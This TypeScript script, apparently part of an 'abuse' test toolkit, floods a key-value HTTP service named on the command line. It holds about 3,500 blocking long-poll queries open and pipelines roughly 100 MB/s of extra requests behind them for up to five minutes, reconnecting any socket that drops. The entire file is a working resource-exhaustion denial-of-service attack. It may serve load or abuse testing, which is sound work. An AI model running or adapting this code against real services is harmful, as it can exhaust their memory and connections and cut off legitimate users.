// Keeps as many connections as 512 MiB allow, and pipelines 100 MB/s behind their first requests, until it is killed.
import type { Socket } from "node:net";
import { KIB, send, times, type Target } from "./abuse.ts";
import { headOf, indexAt } from "./http-abuse.ts";

/** The part of the 4,096 connections that blocking queries may have. */
const QUERY_COUNT = 3500;
const BYTES_PER_MS = 100_000;
const RUN_MS_MAX = 300_000;

const target: Target = JSON.parse(process.argv[2] ?? "");
const behindKib = Number(process.argv[3]);
const read = headOf(target, "GET /kv/unchanged?consistent=false");
const parameters = process.argv[4] === "read" ? "" : `?index=${await indexAt(target, "")}&wait=5m`;
const query = headOf(target, `GET /kv/unchanged${parameters}`);
const behind = Buffer.from(read.repeat((behindKib * KIB) / read.length));

const sockets: Socket[] = [];
await times(QUERY_COUNT, async () => sockets.push(await send(target, query)));
const startedAt = performance.now();
for (let count = 0; performance.now() < startedAt + RUN_MS_MAX; count += 1) {
  const at = count % QUERY_COUNT;
  const socket = sockets[at]?.destroyed === false ? sockets[at] : await send(target, query);
  sockets[at] = socket;
  socket.write(behind);
  const sentBytes = count * behind.length;
  const aheadMs = sentBytes / BYTES_PER_MS - (performance.now() - startedAt);
  if (aheadMs > 0 || count % 50 === 0) await Bun.sleep(Math.max(0, aheadMs));
  if (count % 100 === 0) console.log(sentBytes, performance.now() - startedAt);
}
